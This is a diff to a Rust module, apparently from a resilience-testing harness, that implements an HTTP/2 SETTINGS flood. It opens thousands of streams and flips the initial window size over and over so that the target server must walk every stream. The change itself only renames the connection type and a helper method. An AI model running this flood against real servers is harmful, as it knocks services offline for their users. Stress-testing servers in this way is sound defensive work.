@@ -1,8 +1,8 @@
 //! SETTINGS flood. Every change of the initial window size makes an HTTP/2 server iterate over all
 //! open streams.
 
+use super::raw_connection::RawConnection;
 use super::victim::Victim;
-use super::wire::Wire;
 
 const CONNECTIONS: usize = 2;
 const STREAMS: usize = 2_000;
@@ -12,7 +12,7 @@ const CHANGES: u64 = 1_000;
 /// Opens the streams and toggles their window between 1 and 2^30. Each change counts as a response.
 pub async fn run(victim: &Victim) {
     let attacked = victim.clone();
-    let flips = move |mut wire: Wire| {
+    let flips = move |mut wire: RawConnection| {
         let victim = attacked.clone();
         async move {
             for _ in 0..STREAMS {
@@ -30,5 +30,5 @@ pub async fn run(victim: &Victim) {
             }
         }
     };
-    victim.over(CONNECTIONS, flips).await;
+    victim.on_connections(CONNECTIONS, flips).await;
 }
